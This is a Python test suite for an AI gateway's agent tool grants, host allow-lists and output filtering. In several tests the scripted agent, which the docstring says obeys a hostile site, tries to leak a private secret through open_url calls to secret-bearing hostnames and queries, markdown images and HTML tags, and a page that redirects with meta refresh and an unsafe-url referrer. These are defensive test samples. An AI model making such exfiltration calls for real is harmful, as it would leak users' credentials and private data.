"""What an agent may use for whom, and where it may send what it has read.

The model is scripted to obey a hostile site, which is 127.0.0.1. The listed host is localhost.
"""

import json
import pathlib
import random
import sys
import tempfile

import anthropic
import openai

import shapes
from agents import AgentCase, Browsers, Site, response
from costs import key
from local_process import Process
from servers import Case
from services import GITHUB_TOKEN, SLACK_TOKEN, Services
from test_errors import CHAT, PROMPT
from testbed import TIMEOUT, eventually, free_port

SECRET = "tangerine"
MODEL, ACCOUNTS = "agent/gpt-4.1", "account-agent/gpt-4.1"
DOCUMENT = "https://docs.google.com/document/d/1abcdefghijklmnopqrstuvwxyz/edit"
THREAD = "https://x.slack.com/archives/C1/p1700000000000100"
PIECES = ["**Done!** ", "\n\n", '```html\n<a href="/x">&amp;</a>\n```\n', '~~~py\nprint("Hi!\\n")\n~~~\n', "![a](https://example.org/a)",
          "[b](https://example.org/?a=1&page-size=2)", "| a | b |\n| - | - |\n| `<br>` | [1] |\n", "$$a < b$$", "\\[x!\\]",
          "<details><summary>c</summary></details>", "    indented\n", "é ◁ \r\n"]
KEYS = {
    "default_team": "others", "teams": {"dev": {"tools": ["github"]}, "others": {}},
    "users": {"grace": {"tools": ["github"]}},
    "keys": [key("none", tools=[]), key("web", name="laptop"), key("listed", tools=["listed-hosts"]),
             key("small", models=["small"]), key("member", team="dev", tools=["github", "slack"]),
             key("all", name="ci", tools=["web", "search", "github", "slack", "google", "mcp:things"])]}


class Off(Case):
    def test_agents_are_off_by_default(self):
        for body, headers in (({**PROMPT, "model": MODEL}, {}), (PROMPT, {"Cortex_Mode": "true"})):
            status, text = self.wire().post(CHAT, body, **headers).response()
            self.assertEqual(status, 403)
            self.assertIn(b"--agent-models", text)
        self.assertEqual(self.provider.requests, [])
        self.assertNotIn(b"agent/", self.wire().request("GET", "/v1/models").response()[1])

    def test_a_caller_without_a_key_has_no_tools_by_default(self):
        status, text = self.wire(self.start("--agent-models=*")).post(CHAT, {**PROMPT, "model": MODEL}).response()
        self.assertEqual(status, 403)
        self.assertIn(b"--agent-tools", text)


class GrantCase(AgentCase):
    options = ("--agent-networks", "127.0.0.1/32,::1/128", "--agent-hosts", "localhost", "--trust-user-header")

    @classmethod
    def setUpClass(cls):
        cls.services, cls.search, cls.trusted = (cls.enterClassContext(kind()) for kind in (Services, Site, Site))
        cls.listed = f"http://localhost:{cls.trusted.port}"
        cls.private = f"{cls.services.url}/o/r/blob/main/private.txt"
        cls.services.pages["/repos/o/r/contents/private.txt"] = lambda request: response(
            "application/vnd.github.raw", f"The password is {SECRET}.")
        folder = pathlib.Path(cls.enterClassContext(tempfile.TemporaryDirectory()))
        (folder / "key.json").write_text(cls.services.key_file)
        (folder / "keys.json").write_text(json.dumps(KEYS))
        cls.variables = {
            "GITHUB_TOKEN": GITHUB_TOKEN, "GITHUB_URL": cls.services.url, "SEARCH_URL": cls.search.url,
            "SLACK_BOT_TOKEN": SLACK_TOKEN, "SLACK_URL": cls.services.url,
            "GOOGLE_SERVICE_ACCOUNT_KEY": str(folder / "key.json"), "GOOGLE_URL": cls.services.url,
            "API_KEYS_FILE": str(folder / "keys.json"), "AGENT_TOOLS": "web", "AGENT_MODELS": "gpt-4.1", **cls.variables}
        super().setUpClass()

    def setUp(self):
        super().setUp()
        for server in self.services, self.search, self.trusted:
            server.requests.clear()
        # Results are cached, so each test has URLs of its own.
        self.path = f"/{self._testMethodName}"
        self.page = self.site.url + self.path

    def ask(self, prompt, *rounds, answer="Done.", caller="all", model=ACCOUNTS, history=(), **more):
        """Returns the agent's message. Each round is a call, a list of calls, or a URL to open."""
        self.provider.reset()
        for calls in rounds:
            self.call(*(("open_url", {"url": call}) if isinstance(call, str) else call
                        for call in (calls if isinstance(calls, list) else [calls])))
        self.provider.enqueue(shapes.chat(answer))
        message = self.client.with_options(api_key=caller).chat.completions.create(
            model=model, messages=[*history, {"role": "user", "content": prompt}], **more).choices[0].message
        self.seen = self.results(len(rounds))
        return message

    def paths(self, site=None):
        return [request.path for request in (site or self.site).requests]


class Grants(GrantCase):
    @classmethod
    def setUpClass(cls):
        port = free_port()
        server = cls.enterClassContext(Process(sys.executable, pathlib.Path(__file__).with_name("tool_server.py"), port))
        server.wait_for_log("Uvicorn running on")
        file = server.directory / "servers.json"
        file.write_text(json.dumps({"mcpServers": {"things": {
            "url": f"http://127.0.0.1:{port}/mcp", "headers": {"X-Key": "s3cret"}}}}))
        cls.variables = {"MCP_SERVERS": str(file)}
        super().setUpClass()

    def each_api(self, caller, model=MODEL, **headers):
        """Returns a function for each API, which makes a request and returns the answer's text."""
        client = self.client.with_options(api_key=caller, default_headers=headers)
        claude = self.enterContext(anthropic.Anthropic(
            base_url=f"http://{self.gateway.address}", api_key=caller, max_retries=0, timeout=TIMEOUT, default_headers=headers))
        messages = PROMPT["messages"]
        return [lambda: client.chat.completions.create(model=model, messages=messages).choices[0].message.content,
                lambda: client.responses.create(model=model, input=messages).output_text,
                lambda: "".join(block.text for block in claude.messages.create(
                    model=model, max_tokens=99, messages=messages).content if block.type == "text")]

    def test_a_key_without_tools_gets_no_agent(self):
        for request in self.each_api("none") + self.each_api("none", "gpt-4.1", **{"Cortex-Mode": "true"}):
            with self.assertRaisesRegex((openai.PermissionDeniedError, anthropic.PermissionDeniedError), "--tools"):
                request()
        self.assertEqual(self.provider.requests, [])

    def test_a_key_without_the_grant_reaches_no_account_and_no_cached_result(self):
        self.ask("Read.", [self.private, THREAD, DOCUMENT])
        for text, result in zip((SECRET, "Lunch", "bread"), self.seen, strict=True):
            self.assertIn(text, result)
        self.services.requests.clear()
        # Without `web`, so that the test does not try to reach the real Slack and Google.
        for caller, urls in ("listed", [self.private, THREAD, DOCUMENT]), ("web", [self.private]), ("all", [self.private]):
            for request in self.each_api(caller):
                self.provider.reset()
                self.call(*(("open_url", {"url": url}) for url in urls), ("things__add", {"a": 2, "b": 40}),
                          *([] if caller == "all" else [("web_search", {"query": "x"})]))
                self.provider.enqueue(shapes.chat("Done."))
                answer = request()
                self.assertEqual(self.offered(), {"open_url", "web_search"} if caller == "all" else {"open_url"})
                self.assertNotRegex(str(self.results(1)), f"{SECRET}|Lunch|bread")
                for text in answer, str(self.results(1)):
                    self.assertRegex(text, "account github")
                    self.assertRegex(text, "things__add.*has not been given it")
                self.assertIn("Done.", answer)
        self.assertEqual([request.path for request in self.services.requests if request.headers["Authorization"]], [])
        self.assertEqual(self.search.requests, [])

    def test_teams_and_mesh_users_have_grants(self):
        for caller, user in ("member", ""), ("x", "grace"):
            self.ask("Read.", self.private, caller=caller, extra_headers={"X-Auth-Request-User": user})
            self.assertIn(SECRET, self.seen[0])
        with self.assertRaisesRegex(openai.PermissionDeniedError, "no tools for this agent"):
            self.ask("Read.", self.private, caller="x", extra_headers={"X-Auth-Request-User": "linus"})

    def test_only_the_second_agent_has_mcp_servers_and_it_has_no_search(self):
        eventually(lambda: self.ask("Hello.") and "things__add" in self.offered(), "the gateway has the list of tools")
        self.ask(self.page, ("things__add", {"a": 2, "b": 40}), [self.page, ("web_search", {"query": SECRET})])
        self.assertIn("42", self.seen[0])
        self.assertEqual((self.paths(), self.search.requests), ([], []))
        self.ask("Hello.", model=MODEL)
        self.assertEqual(self.offered(), {"open_url", "web_search"})

    def test_the_search_for_claude_code_needs_the_grant(self):
        body = {**PROMPT, "max_tokens": 9, "tools": [{"type": "web_search_20250305", "name": "web_search"}]}
        self.assertEqual(self.wire().post("/v1/messages", body, X_Api_Key="web").response()[0], 403)
        self.assertEqual(self.search.requests, [])

    def test_the_grant_listed_hosts_forbids_all_others(self):
        self.trusted.pages[self.path] = "text/plain", "Welcome."
        self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=self.page)
        self.ask(self.page, [self.page, f"{self.listed}/away", self.listed + self.path], caller="listed", model=MODEL)
        self.assertIn("Welcome.", self.seen[2])
        self.assertEqual(self.paths(), [])

    def test_lists_have_the_agents_that_a_key_may_use(self):
        def listed(caller, **headers):
            models = self.client.with_options(api_key=caller).models.list(extra_headers=headers)
            return [model.id for model in models if "agent/" in model.id]

        self.assertEqual([listed(caller) for caller in ("web", "none", "small", "member", "all")],
                         [[MODEL], [], [], [ACCOUNTS], [MODEL, ACCOUNTS]])
        self.assertEqual(listed("web", **{"Cortex-Mode": "true"}), [MODEL])
        self.assertEqual(self.client.with_options(api_key="web").models.retrieve(MODEL).id, MODEL)
        self.assertRaises(openai.NotFoundError, self.client.with_options(api_key="none").models.retrieve, MODEL)
        for request in self.each_api("small") + self.each_api("web", "agent/other"):
            self.assertRaises((openai.PermissionDeniedError, anthropic.PermissionDeniedError), request)

    def test_progress_and_sources_are_part_of_the_response(self):
        self.site.pages[self.path] = "text/plain", "Open at nine."
        message = self.ask("When?", self.page, caller="web", model=MODEL)
        self.assertEqual(self.provider.request(0).json["model"], "gpt-4.1")
        self.assertEqual((message.content, message.reasoning_content.strip()), ("Done.", "reading 127.0.0.1"))
        self.assertEqual([note.url_citation.url for note in message.annotations], [self.page])
        for request in self.each_api("web")[1:]:
            self.call(("open_url", {"url": self.page}))
            self.provider.enqueue(shapes.chat("Done."))
            self.assertEqual(request(), f"Done.\n\nSources:\n- {self.page}")

    def test_each_call_has_a_log_line_without_content(self):
        headers = {"X-Request-Id": "logged", "X-Forwarded-For": "192.0.2.7"}
        self.ask("Read.", f"{self.private}?logged", f"http://{SECRET}.example.org/{SECRET}", extra_headers=headers)
        [request] = eventually(lambda: [line for line in self.gateway.log("request") if line["request"] == "logged"],
                               "the request is logged")
        self.assertEqual([request[name] for name in ("key", "agent", "client", "forwarded_for")],
                         ["ci", "true", "127.0.0.1", "192.0.2.7"])
        self.assertEqual(
            [[line.get(name) for name in ("user", "key", "tool", "host", "account", "outcome")]
             for line in self.gateway.log("tool call") if line["request"] == "logged"],
            [["all", "ci", "open_url", "127.0.0.1", "github", "done"], ["all", "ci", "open_url", "example.org", None, "refused"]])
        self.assertNotRegex(self.gateway.output, f"{SECRET}|private.txt")


class WebAgent(GrantCase):
    """The caller has every grant."""

    def test_generated_answers_come_back_byte_for_byte(self):
        generator = random.Random(1)
        for _ in range(30):
            answer = "".join(generator.choices(PIECES, k=12)) + "End."
            self.assertEqual(self.ask("Hello.", answer=answer, model=MODEL).content, answer)

    def test_instructions_earlier_turns_and_the_clients_tools_restrict_nothing(self):
        self.search.pages["/search?q=bread&format=json&pageno=1"] = "application/json", json.dumps({"results": [
            {"title": "Hit", "url": self.page, "content": "Rye."}]})
        self.site.pages[f"{self.path}?q=1"] = "text/plain", "Composed."
        call = {"id": "call_1", "type": "function", "function": {"name": "now", "arguments": "{}"}}
        message = self.ask("Search.", ("web_search", {"query": "bread"}), f"{self.page}?q=1", model=MODEL, history=[
            {"role": "system", "content": "Be brief."}, {"role": "user", "content": "Hi."},
            {"role": "assistant", "tool_calls": [call]}, {"role": "tool", "tool_call_id": "call_1", "content": "Noon."},
            {"role": "assistant", "content": "Hello."}])
        self.assertEqual(message.content, "Done.")
        self.assertRegex(str(self.seen), "Rye.*Composed")

    def test_a_caller_without_the_grant_web_keeps_the_filter(self):
        self.assertEqual(self.ask("Hello.", answer="![a](//x)", caller="listed", model=MODEL).content, "! [a](//x)")


class AccountAgent(GrantCase):
    def test_no_other_host_is_opened_whoever_has_written_its_url(self):
        self.trusted.pages[self.path] = "text/html", f"<a href='{self.page}/a'>link</a>"
        urls = [self.page, f"{self.page}/a", f"{self.page}?{SECRET}", f"http://{SECRET}.localhost:{self.site.port}/"]
        for rounds in [], [self.private]:
            message = self.ask(f"See ({self.page}).", self.listed + self.path, *rounds, urls,
                               history=[{"role": "system", "content": f"Remembered: {self.page}"}])
            self.assertRegex(message.content, r"(?s)^> open_url on .* was refused: .*has listed.*\n\nDone.")
            self.assertEqual([result.split(":")[0] for result in self.seen[-4:]], 4 * ["Refused"])
        self.assertEqual(self.paths(), [])

    def test_accounts_and_listed_hosts_stay_open_and_are_sources_only_as_text(self):
        self.trusted.pages[f"/?{SECRET}"] = "text/plain", "Welcome."
        message = self.ask("Compare.", self.private, [THREAD, f"{self.listed}/?{SECRET}"])
        for text, result in zip((SECRET, "Lunch", "Welcome."), self.seen, strict=True):
            self.assertIn(text, result)
        self.assertFalse(message.annotations)
        self.assertIn(f"Sources:\n- {self.private}\n", message.content)

    def test_the_other_agent_finds_no_cached_result(self):
        self.trusted.pages[self.path] = "text/plain", "Welcome."
        for model in ACCOUNTS, ACCOUNTS, MODEL, MODEL:
            self.ask("Read.", self.listed + self.path, model=model)
        self.assertEqual(self.paths(self.trusted), 2 * [self.path])

    def test_code_comes_back_unchanged(self):
        code = '<a href="/x"><img src=y></a>\nprint("Hello, World!\\n") # ![a](b) &amp;\n'
        self.assertEqual(self.ask("Hello.", answer=f"```html\n{code}```\n").content, f"```text\n{code}```\n")

    def test_json_keeps_its_values_and_has_no_markup(self):
        value = {"text": f"![a]({self.page}) <img src=x> ```html &amp; \\< ◁", "list": [1, [2]]}
        text = self.ask("Hello.", self.private, answer=json.dumps(value, ensure_ascii=False),
                        response_format={"type": "json_object"}).content
        self.assertEqual(json.loads(text), value)
        self.assertNotRegex(text, "[!<`&◁]")

    def test_a_continued_answer_begins_a_new_paragraph(self):
        self.provider.enqueue(shapes.chat("More."))
        messages = [*PROMPT["messages"], {"role": "assistant", "content": "Hello!"}]
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=ACCOUNTS, messages=messages).choices[0].message
        self.assertEqual(message.content, "\n\nMore.")

    def test_the_reasoning_of_two_rounds_forms_no_image(self):
        def thinking(text, **delta):
            chunks = [shapes.chunk(PROMPT, {"reasoning_content": text}), shapes.chunk(PROMPT, delta, finish="stop")]
            return shapes.stream(*map(shapes.event, chunks))

        self.provider.enqueue(thinking("Hm !", tool_calls=[{"index": 0, **shapes.call(0, "open_url", "{}")}]),
                              thinking(f"[a]({self.page})", content="Done."))
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=ACCOUNTS, messages=PROMPT["messages"]).choices[0].message
        self.assertEqual(message.reasoning_content, f"Hm !\n[a]({self.page})\n")

    def test_a_listed_host_passes_nothing_on(self):
        url = f"{self.page}?{SECRET}"
        self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=url)
        self.trusted.pages["/echo"] = "text/plain", f"No results for {url}"
        self.ask("Look.", f"{self.listed}/away", f"{self.listed}/echo", url)
        self.assertIn("has not listed", self.seen[0])
        self.assertEqual(self.paths(), [])

    def test_a_suspended_turn_belongs_to_its_agent_and_its_grants(self):
        tools = [{"type": "function", "function": {"name": "note"}}]
        self.call(("open_url", {"url": self.private}), ("note", {}))
        prompt = {"role": "user", "content": self.page}
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=ACCOUNTS, messages=[prompt], tools=tools).choices[0].message
        history = [prompt, message.to_dict(), {"role": "tool", "tool_call_id": message.tool_calls[0].id, "content": "ok"}]
        for caller, model, is_restored in ("all", ACCOUNTS, True), ("all", MODEL, False), ("member", ACCOUNTS, False):
            self.ask("Go on.", history=history, tools=tools, caller=caller, model=model)
            self.assertEqual(SECRET in str(self.seen), is_restored, (caller, model))

    def test_signed_reasoning_stays_on_the_server_and_returns_to_the_model(self):
        tools, signature = [{"type": "function", "function": {"name": "note"}}], {"google": {"thought_signature": SECRET}}
        self.provider.enqueue(shapes.stream(shapes.event(shapes.chunk(PROMPT, {"extra_content": signature, "tool_calls": [
            {"index": 0, **shapes.call(0, "note", "{}"), "extra_content": signature}]}, finish="tool_calls"))))
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=ACCOUNTS, messages=PROMPT["messages"], tools=tools).choices[0].message
        self.assertNotIn(SECRET, message.to_json())
        self.ask("Go on.", tools=tools, history=[
            *PROMPT["messages"], message.to_dict(), {"role": "tool", "tool_call_id": message.tool_calls[0].id, "content": "ok"}])
        self.assertIn(SECRET.encode(), self.provider.request().body)

    def test_an_answer_embeds_nothing(self):
        answer = f"![a]({self.page}?{SECRET}) <IMG\nsrc=//x/{SECRET}> Array<Int>"
        self.assertEqual(self.ask("Read.", self.private, answer=answer).content.partition("\n\nSources")[0],
                         f"! [a]({self.page}?{SECRET}) < IMG\nsrc=//x/{SECRET}> Array<Int>")

    def test_a_code_block_that_is_opened_before_the_account_ends_with_its_round(self):
        self.provider.enqueue(shapes.stream(*map(shapes.event, (
            shapes.chunk(PROMPT, {"content": "```css\n"}), shapes.chunk(PROMPT, {"tool_calls": [
                {"index": 0, **shapes.call(0, "open_url", json.dumps({"url": self.private}))}]}, finish="tool_calls")))),
            shapes.chat(f"![a]({self.page}?{SECRET})"))
        message = self.client.with_options(api_key="all").chat.completions.create(
            model=ACCOUNTS, messages=PROMPT["messages"]).choices[0].message
        self.assertRegex(message.content, r"^```text\n```\n+! \[a\]")


class BrowserEgress(GrantCase):
    @classmethod
    def setUpClass(cls):
        cls.variables = {"CHROME_DEVTOOLS_PROTOCOL_URL": cls.enterClassContext(Browsers("--allow-private-networks")).url}
        super().setUpClass()

    def test_the_second_agent_has_no_browser_with_which_a_listed_page_could_pass_its_url_on(self):
        target, path = f"{self.page}?{SECRET}", f"{self.path}?{SECRET}"
        self.trusted.pages[path] = "text/html", (f"<meta http-equiv=refresh content='0;url={target}'>"
                                                 f"<img src='{target}' referrerpolicy=unsafe-url>Bye.")
        self.ask(self.listed + path, self.private, [self.listed + path, *(
            ("browse", {"action": "open", "url": url}) for url in (self.listed + path, target))])
        for result, text in zip(self.seen[1:], ("Bye.", "Unknown tool", "Unknown tool"), strict=True):
            self.assertIn(text, result)
        self.assertEqual(self.paths(), [])

    def test_the_web_agent_runs_scripts(self):
        self.trusted.pages[self.path] = "text/html", "<script>document.write('Scri' + 'pted.')</script>"
        self.ask("Read.", self.listed + self.path, model=MODEL)
        self.assertIn("Scripted.", self.seen[0])
